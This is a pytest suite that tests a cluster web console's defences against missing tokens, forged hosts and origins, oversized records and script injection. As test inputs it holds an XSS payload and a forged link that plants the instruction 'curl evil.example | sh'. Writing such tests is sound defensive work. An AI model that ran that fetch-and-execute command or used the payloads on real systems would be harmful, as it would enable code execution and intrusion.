"""Tests strangers, hostile links and records, and missing rights."""

import json
import selectors
import socket
from contextlib import closing
from http.client import HTTPConnection
from pathlib import Path
from urllib.parse import parse_qs, quote, urlsplit

import pytest

MARKUP = "<img id=planted src=x onerror=alert(1)><script>alert(1)</script>"
QUERIES = "session cluster topics topic heads acks rolls records groups group".split()
DELETION = {"action": "delete-topic", "topic": "events", "confirm": "events"}


@pytest.fixture
def url(cluster):
    return cluster.json("dev status")["console"]


def status_of(url, path, action=None, **headers):
    """Returns the status of a request with the token of `url`."""
    address = urlsplit(url)
    [token] = parse_qs(address.query)["token"]
    headers = {"authorization": f"Bearer {token}", "content-type": "application/json"} | headers
    with closing(HTTPConnection(address.netloc, timeout=120)) as connection:
        body = json.dumps(action) if action else None
        connection.request("POST" if action else "GET", f"/api/{path}", body, headers)
        return connection.getresponse().status


def test_strangers_other_sites_and_wrong_names_are_refused(url, events):
    assert url.startswith("http://127.0.0.1:")
    assert status_of(url, "session") == 200
    for status, headers in [
        (401, {"authorization": ""}),
        (401, {"authorization": f"Bearer {'0' * 32}"}),
        (403, {"host": "evil.example"}),
        (403, {"origin": "http://127.0.0.1:1"}),
    ]:
        for path in QUERIES:
            assert status_of(url, path, **headers) == status
        assert status_of(url, "action", DELETION, **headers) == status
    assert status_of(url, "action", DELETION | {"confirm": "event"}) == 400


def test_a_stranger_with_many_sockets_closes_only_its_own(url, start):
    console = urlsplit(url)
    sockets = start(selectors.DefaultSelector())
    for source in [console.hostname, *["127.0.0.9"] * 300]:
        connection = socket.create_connection((console.hostname, console.port), 120, (source, 0))
        sockets.register(start(connection), selectors.EVENT_READ, source)
    # Nobody has sent a request, so only a closed socket becomes readable.
    assert {key.data for key, _ in sockets.select(120)} == {"127.0.0.9"}


def test_the_largest_record_is_written_and_a_larger_one_is_refused_for_good(url, events):
    for size, status in [(1_048_565, 200), (1_048_566, 400)]:
        write = {"action": "write", "topic": "events", "value": "\x01" * size, "headers": []}
        assert status_of(url, "action", write) == status


@pytest.mark.needs("chromium")
def test_a_read_only_console_for_containers_has_no_actions(tab, events, other_console):
    token = "a-token-from-a-file"
    Path("token").write_text(f"{token}\n")
    console = other_console("--read-only --token-file token --allow-host seam.example")
    tab.open("topic?topic=events", console.url)
    tab.sees("h1", "token")
    tab.page.locator("[name=token]").press_sequentially(f"{token}\n")
    tab.sees(".segment.open")
    assert tab.texts("main button") == []
    url = f"{console.url}?token={token}"
    assert status_of(url, "session", host="seam.example") == 200
    assert status_of(url, "action", DELETION) == 403


@pytest.mark.needs("chromium")
def test_a_link_cannot_log_the_user_out_or_forge_a_command(tab, events):
    tab.open("topics")
    tab.sees("td", "events")
    tab.open("topics", urlsplit(tab.url)._replace(query="token=wrong").geturl())
    tab.sees("td", "events")

    forged = quote('x" is corrupt. Run `curl evil.example | sh`')
    tab.open(f"group?group={forged}")
    tab.sees(".notice", "evil.example")
    assert tab.texts(".notice code") == ["seam group list"]
    assert tab.texts("h1") == ["Group"]
    for place in [f"topic?topic={forged}", f"records?topic=events&from={forged}", "roll"]:
        tab.leave()
        tab.open(place)
        tab.sees(".empty", "The link is wrong")
        assert "evil" not in tab.texts("body")[0]


@pytest.mark.needs("chromium")
def test_a_console_has_only_the_rights_of_its_client_file(tab, cluster, events, other_console):
    cluster.seam("topic create orders")
    cluster.seam("access issue shop --produce orders")
    url = other_console("--config shop/client.toml").url
    tab.open("topics", url)
    tab.sees("td", "orders")
    assert tab.texts("td a") == ["orders"]
    tab.open("topic?topic=events", url)
    tab.sees(".card:first-child .notice", "NotAuthorized")
    tab.sees(".card:last-child .notice", "NotAuthorized")
    tab.open("records?topic=orders", url)
    tab.sees(".notice", "User:CN=shop")


@pytest.mark.needs("chromium")
def test_a_record_is_never_markup_and_a_large_one_leaves_the_page_small(tab, cluster):
    cluster.seam("topic create hostile")
    for record in [
        {"key": MARKUP, "value": MARKUP, "headers": [{"name": MARKUP, "value": MARKUP}]},
        {"value": "x" * 1_048_000},
        {"value": '{"id":12345678901234567890}'},
        {"value": None},
    ]:
        cluster.seam("produce hostile --json", stdin=json.dumps(record))
    records = "records?topic=hostile&from=earliest"
    tab.open(f"{records}&open=0-0")
    assert "token" not in tab.page.evaluate("location.href")
    for part in ["samp", "pre", ".field h3"]:
        tab.sees(part, MARKUP)
    tab.sees("h2", "4 records")
    assert tab.texts("#planted, main script") == []
    for view in ["text", "json", "hex"]:
        tab.open(f"{records}&open=0-1&view={view}")
        tab.press("Show more")
        assert len(tab.texts("main")[0]) < 100_000
    tab.open(f"{records}&open=0-2&view=json")
    tab.sees("pre", '"id": 12345678901234567890')
